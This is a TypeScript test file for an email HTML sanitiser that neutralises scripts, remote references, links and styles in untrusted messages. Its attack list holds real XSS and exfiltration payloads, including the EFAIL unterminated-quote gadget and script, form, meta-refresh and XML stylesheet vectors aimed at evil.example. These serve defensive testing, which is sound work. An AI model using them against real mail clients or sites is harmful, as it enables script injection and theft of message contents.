/** Neutralising active HTML in unauthenticated content. */
import assert from 'node:assert/strict';
import { describe, it } from 'node:test';
import * as fc from 'fast-check';
import { Parser } from 'htmlparser2';
import { extractHtmlText } from '#domain/formats/html/html-tokens.ts';
import { getFileName } from '#domain/formats/mime/attachment.ts';
import { toOctets } from '#domain/formats/mime/octets.ts';
import { decodedBody } from '#domain/formats/mime/transfer.ts';
import { PARTS_MAX, walkEntities } from '#domain/formats/mime/tree.ts';
import { disarmMessage } from '#domain/mail/disarm/disarm-message.ts';
import { disarmHtml } from '#domain/mail/disarm/html-disarm.ts';
import { cpuMs } from '#test/support/cpu-clock.ts';
import {
  fixture,
  joinBytes,
  joinText,
  mail,
  parseEntity,
} from '#test/support/domain/formats/mime/fixture.ts';

const IMAGES = new Map([['cid:shot@x.example', 'shot@x.example']]);
const disarmedBody = (html: string): string =>
  /<body[^>]*>\r\n([\s\S]*)\r\n<\/body>/.exec(disarmHtml(html, IMAGES))![1]!;

/** Checks every element of the result with an independent parser. */
function assertHarmless(html: string): void {
  const result = disarmHtml(html, IMAGES);
  new Parser({
    onopentag(name, attributes) {
      assert.doesNotMatch(
        name,
        /^(?:a|script|link|form|input|base|style|iframe|svg|object|embed|video)$/,
        html,
      );
      for (const [key, value] of Object.entries(attributes)) {
        assert.doesNotMatch(key, /^(?:on|href|srcset|http-equiv|class|id)/, html);
        if (key === 'src' || key === 'background')
          assert.match(value, /^(?:cid:shot(?:@|%40)x\.example|data:image\/png;base64,\w+)$/, html);
        else if (key !== 'alt') assert.doesNotMatch(value, /[\\<>@*&]|(?<!rgba?|hsla?)\(/, html);
      }
    },
    ontext: (text) => assert.doesNotMatch(text, /:\/\/|www\.\w/, html),
  }).end(result);
  assert.equal(disarmHtml(result, IMAGES), result, html);
}

describe('disarmed HTML', () => {
  it('keeps text, tables, colours and strike-through', () => {
    for (const html of [
      '<p>Hello <b>Kim</b>,<br>a &lt; b &amp; c&nbsp;d</p>',
      '<table border="1" width="100%"><tr><td colspan="2" bgcolor="#ffee00">1</td></tr></table>',
      'Pay <span style="text-decoration:line-through;color:rgb(255, 0, 0)">900</span> <font color="red" size="+1">700</font>',
      `<ol start="3" type="a"><li style="font-family:'Segoe UI', sans-serif">x</li></ol>`,
    ])
      assert.equal(disarmedBody(html), html);
    assert.equal(disarmedBody('1 < 2 & 3 > "2"'), '1 &#60; 2 &#38; 3 &#62; &#34;2&#34;');
    assert.equal(disarmedBody('a<embed src=x><svg/>b'), 'a  b');
  });
  it('inlines style sheets, and lets no style affect the next part', () => {
    const sheet =
      '<!-- @import "x"; p.old, #gone {text-decoration:line-through} p {margin:0} @media print {p {color:red}} -->';
    assert.equal(
      disarmedBody(`<style>${sheet}</style><p class=Old style="margin:1em">900</p><font color=white>x`),
      '<p style="text-decoration:line-through;margin:1em">900</p><font color="white">x</font>',
    );
  });
  it('drops styles that load, hide or cover something', () => {
    const style =
      'background:#eee url(//e.example/a;b);display:none;position:fixed;margin:-90px;color:u\\72l(x);width:expression(x)';
    assert.equal(disarmedBody(`<p style="${style}">x</p>`), '<p style="background:#eee">x</p>');
  });
  it('shows link targets as text that no client turns into a link', () => {
    const cases = {
      '<a href="https://x.example/d?a=1&amp;b=2">here</a>.': 'here <https[:]//x[.]example/d?a=1&b=2>.',
      '<a href="https://x.example/">https://x.example</a>': 'https[:]//x[.]example',
      '<a href="https://x.example/d">x.example/d</a>': 'x[.]example/d',
      '<a href="mailto:kim@x.example">kim@x.example</a>': 'kim@x.example',
      '<a href="mailto:kim@x.example?body=secret">Kim': 'Kim <mailto[:]kim@x[.]example?body=secret>',
      '<a href="#top">up</a> See www.x.example or http&#58;//x.example.':
        'up See www[.]x[.]example or http[:]//x[.]example.',
    };
    for (const [html, shown] of Object.entries(cases))
      assert.equal(extractHtmlText(disarmedBody(html)), shown);
  });
  it('keeps the images of the message itself, and no others', () => {
    for (const html of [
      '<img src="cid:shot@x.example" alt="the error" width="90">',
      '<img src="cid:shot%40x.example">',
      '<img src="data:image/png;base64,AAAA">',
    ])
      assert.equal(disarmedBody(html), html);
    for (const source of ['cid:secret', 'https://x.example/a.png', 'data:image/svg+xml;base64,AAAA'])
      assert.equal(disarmedBody(`<img src="${source}" alt="Logo">`), '[Logo]');
  });
  it('emits no external reference and no script, however broken the markup is', () => {
    const attacks = [
      '<img src="http://evil.example/?secret', // The EFAIL gadget: an unterminated quote.
      '<img src="http://evil.example/?">secret">',
      "<img/src='http://evil.example/'>",
      '<IMG\nSRC=http://evil.example/>',
      '<script>alert(1)</script>',
      '<scr<script>ipt>alert(1)</scr</script>ipt>',
      '<style>@import "http://evil.example/";</style><p style="background:url(http://e.example)">x',
      '<svg><script href="http://evil.example/"/></svg>',
      '<link rel=stylesheet href=//evil.example/>',
      '<base href="http://evil.example/">',
      '<meta http-equiv=refresh content="0;url=http://evil.example/">',
      '<form action="http://evil.example/"><input name=x></form>',
      '<object data="http://evil.example/"></object>',
      '<p onclick="x" onmouseover=y>z',
      '<p dir="ltr" dir="x" align="&quot;><script>">',
      '<td align=url(x) colspan=99999999>',
      '<!--><img src=http://evil.example/>-->',
      '<!-- --!><img src=x> -->',
      '<![CDATA[<img src=x>]]>',
      '<?xml <img src=x>?>',
      '<\u0000img src=x>',
      '<img\u0000src=x>',
      '&lt;img src=x&gt;',
      '<a href="&#106;avascript:alert(1)">x</a>',
      '</p/><p/onload=x>',
      '<p =">" <img src=x>',
      '<<img src=x>>',
      '<textarea><p></textarea><img src=x>',
      '<title></title><img src=x>',
      '<noscript><p title="</noscript><img src=x>">',
      '<math><mtext></form><form><mglyph><style></math><img src=x>',
      '<video poster=//evil.example/><source src=//evil.example/>',
    ];
    for (const attack of attacks) {
      assertHarmless(attack);
      assertHarmless(`<p>before ${attack} after`);
    }
    assert.ok(disarmedBody('<img src="http://evil.example/?secret').includes('secret'));
  });
  it('is harmless for any input, and stays so when disarmed again', async () => {
    const unit = fc.constantFrom(
      '<',
      '>',
      '</',
      '"',
      "'",
      '`',
      '=',
      ' ',
      '/',
      '!',
      '--',
      '&',
      ';',
      '#',
      'img',
      'script',
      'p',
      'td',
      'src=',
      'colspan=',
      'align=',
      'x',
      '\u0000',
      '\n',
      '<!--',
      '-->',
      '<p',
      '<script>',
      '<a href=',
      '</a>',
      '<p style="color:',
      'url(',
      ')',
      '\\',
      'http:',
      '//',
      'www.',
      '<b>',
      '<img alt=',
      '<style>p{color:',
      '}</style>',
    );
    await fc.assert(fc.property(fc.string({ unit, maxLength: 40, size: 'max' }), assertHarmless), {
      seed: 1,
      numRuns: 5_000,
    });
  });
  it('is produced in linear time', () => {
    const started = cpuMs();
    for (const hostile of [
      '<',
      '<a',
      '<a "',
      '<a \'">',
      '<!--',
      '<p>',
      '<script>',
      '</',
      '&',
      '<x ="',
      '<td colspan=',
      '<p  ',
      '<style></style ',
      '<a href=x>',
    ]) {
      disarmHtml(hostile.repeat(Math.ceil(500_000 / hostile.length)));
    }
    for (const hostile of [' ', 'a ', 'url(', '/*', '{', 'p,', 'www.', '/']) {
      const long = hostile.repeat(Math.ceil(200_000 / hostile.length));
      disarmHtml(`<style>${long}{color:red}</style><p x${long}><a href="${long}" style="${long}">${long}`);
    }
    const sheet = `<style>p{font-family:${'x'.repeat(290)}}</style>`;
    assert.ok(disarmHtml(sheet + '<p>'.repeat(100_000)).length < 2_000_000);
    assert.ok(cpuMs() - started < 10_000);
  });
});

describe('a disarmed message', () => {
  it('has its HTML parts rewritten, and all other bytes unchanged', () => {
    const bytes = fixture('outlook-mixed.eml');
    const disarmed = joinBytes(disarmMessage(toOctets(bytes), parseEntity(bytes))!.chunks);
    const before = [...walkEntities(parseEntity(bytes))];
    const after = [...walkEntities(parseEntity(disarmed))];
    assert.deepEqual(
      after.map((e) => e.contentType.value),
      before.map((e) => e.contentType.value),
    );
    before.forEach((entity, i) => {
      if (entity.children.length > 0) return;
      const isUnchanged = disarmed
        .subarray(after[i]!.start, after[i]!.end)
        .equals(bytes.subarray(entity.start, entity.end));
      assert.equal(isUnchanged, entity.contentType.value !== 'text/html');
    });
    const html = after.find((e) => e.contentType.value === 'text/html')!;
    assert.ok(joinText(decodedBody(toOctets(disarmed), html)).includes('Grüße'));
  });
  it('returns the original HTML byte for byte, and is unchanged when it is disarmed again', () => {
    const html = Buffer.from('<meta charset="windows-1250"><a href="https://x.example/">\xe8</a>', 'latin1');
    const bytes = Buffer.concat([mail('Content-Type: text/html\n\n'), html]);
    const result = disarmMessage(toOctets(bytes), parseEntity(bytes))!;
    assert.deepEqual(result.originals, [
      { name: 'original.html.txt', mediaType: 'text/plain', charset: undefined, octets: html },
    ]);
    const disarmed = joinBytes(result.chunks);
    assert.match(joinText(decodedBody(toOctets(disarmed), parseEntity(disarmed))), /č/);
    assert.equal(disarmMessage(toOctets(disarmed), parseEntity(disarmed)), null);
  });
  it('shows an embedded image that is referred to by its location or in another case', () => {
    const images = ['CID:logo@X.example', 'https://x.example/logo.png', 'https://x.example/other.png'];
    const bytes = mail(
      'Content-Type: multipart/related; boundary=b\n\n--b\nContent-Type: text/html\n\n' +
        images.map((source) => `<img src="${source}">`).join('') +
        '\n--b\nContent-Type: image/png\nContent-ID: <Logo@x.example>\n' +
        'Content-Location: https://x.example/logo.png\n\nPNG\n--b--\n',
    );
    const disarmed = joinBytes(disarmMessage(toOctets(bytes), parseEntity(bytes))!.chunks);
    const html = joinText(decodedBody(toOctets(disarmed), parseEntity(disarmed).children[0]!));
    assert.deepEqual(html.match(/<img[^>]*>/g), Array(2).fill('<img src="cid:Logo@x.example">'));
    assert.equal(disarmMessage(toOctets(disarmed), parseEntity(disarmed)), null);
  });
  it('provides an attached message as a whole, so that its signature can still be verified', () => {
    const html = '--s\nContent-Type: text/html\n\n<img src="https://x.example/">\n';
    const attached = `Subject: Old\nContent-Type: multipart/mixed; boundary=s\n\n${html}${html}--s--`;
    const bytes = mail(
      `Content-Type: multipart/mixed; boundary=b\n\n--b\nContent-Type: message/rfc822; name=old.eml\n\n${attached}\n--b--\n`,
    );
    const { originals, chunks } = disarmMessage(toOctets(bytes), parseEntity(bytes))!;
    assert.deepEqual(
      originals.map(({ name, mediaType, octets }) => ({ name, mediaType, octets: Buffer.from(octets) })),
      [{ name: 'old.eml.txt', mediaType: 'text/plain', octets: Buffer.from(mail(attached)) }],
    );
    assert.doesNotMatch(joinBytes(chunks).toString(), /<img/);
  });
  it('stays within the part limit', () => {
    const bytes = mail(
      `Content-Type: multipart/mixed; boundary=b\n\n${'--b\nContent-Type: text/html\n\nx\n'.repeat(900)}--b--\n`,
    );
    const { chunks, originals } = disarmMessage(toOctets(bytes), parseEntity(bytes))!;
    const types = parseEntity(joinBytes(chunks)).children.map((part) => part.contentType.value);
    assert.equal(types.filter((type) => type === 'text/html').length, originals.length);
    assert.ok(originals.length > 0 && types.length + originals.length < PARTS_MAX);
  });
  it('is unchanged if it has no HTML', () => {
    const bytes = fixture('plain-7bit.eml');
    assert.equal(disarmMessage(toOctets(bytes), parseEntity(bytes)), null);
  });
  it('decodes HTML in its declared charset', () => {
    const utf16 = Buffer.concat([
      mail('Content-Type: text/html; charset=utf-16le\n\n'),
      Buffer.from('<img src=x>gr\u00fc\u00df', 'utf16le'),
    ]);
    const disarmed = joinBytes(disarmMessage(toOctets(utf16), parseEntity(utf16))!.chunks);
    assert.match(joinText(decodedBody(toOctets(disarmed), parseEntity(disarmed))), /<body>\r\ngrüß/);
  });

  it('turns an inline SVG image into an attachment', () => {
    const svg = mail(
      'From: a@b.example\nContent-Type: image/svg+xml\nContent-Disposition: inline\n\n<svg/>\n',
    );
    const root = parseEntity(joinBytes(disarmMessage(toOctets(svg), parseEntity(svg))!.chunks));
    assert.equal(root.contentType.value, 'application/octet-stream');
    assert.deepEqual(
      root.header.fields.map((f) => f.key),
      ['from', 'content-type', 'content-disposition', 'content-transfer-encoding'],
    );
  });
  it('keeps the names of HTML and plain XML files, and turns active XML into a .txt attachment', () => {
    const disarm = (head: string, body: string) => {
      const bytes = mail(`Content-Type: ${head}\n\n${body}\n`);
      const disarmed = joinBytes(disarmMessage(toOctets(bytes), parseEntity(bytes))!.chunks);
      const part = parseEntity(disarmed);
      return {
        type: part.contentType.value,
        name: getFileName(part),
        content: joinText(decodedBody(toOctets(disarmed), part)).trim(),
      };
    };
    const invoice = '<?xml version="1.0"?><Invoice xmlns="urn:oasis:names:specification:ubl">4711</Invoice>';
    const xmlType = 'application/xml; name="rechnung.xml"';
    assert.deepEqual(disarm(xmlType, invoice), {
      type: 'application/xml',
      name: 'rechnung.xml',
      content: invoice,
    });
    assert.deepEqual(disarm(`text/xml\nContent-Disposition: inline; filename=r.xml`, invoice), {
      type: 'text/xml',
      name: 'r.xml',
      content: invoice,
    });
    assert.partialDeepStrictEqual(disarm('text/html; name="Bericht.html"', '<p>x'), {
      type: 'text/html',
      name: 'Bericht.html',
    });
    const pages = [
      '<a:html xmlns:a="http://www.w3.org/1999/xhtml"><a:img src="//evil.example/"/></a:html>',
      '<a xmlns="http://www.w3.org/1999/&#120;html"/>',
      '<?xml-stylesheet href="//evil.example/"?><a/>',
      '<!DOCTYPE a [<!ENTITY b "c">]><a/>',
    ];
    for (const page of pages) {
      assert.deepEqual(disarm(xmlType, page), {
        type: 'application/octet-stream',
        name: 'rechnung.xml.txt',
        content: page,
      });
    }
    const svg = disarm('image/svg+xml; name=logo.svg', '<svg/>');
    assert.deepEqual(svg, { type: 'application/octet-stream', name: 'logo.svg.txt', content: '<svg/>' });
  });
});

describe('an attached message in base64', () => {
  const asAttachment = (message: string): string =>
    `Content-Type: message/rfc822; name=a.eml\r\nContent-Transfer-Encoding: base64\r\n\r\n${btoa(message)}\r\n`;
  const disarmText = (text: string) => disarmMessage(toOctets(mail(text)), parseEntity(mail(text)));

  it('becomes a file that clients do not render if it has HTML', () => {
    const html = 'Content-Type: text/html\r\n\r\n<img src="https://x.example/">';
    for (const message of [html, asAttachment(html)]) {
      const result = disarmText(asAttachment(message));
      assert.ok(result?.isAltered);
      const bytes = joinBytes(result.chunks);
      const file = parseEntity(bytes);
      assert.equal(file.contentType.value, 'application/octet-stream');
      assert.equal(getFileName(file), 'a.eml.txt');
      assert.equal(joinText(decodedBody(toOctets(bytes), file)), message);
    }
  });
  it('is left alone if it has none', () => {
    assert.equal(disarmText(asAttachment('Subject: x\r\n\r\nHello')), null);
  });
});
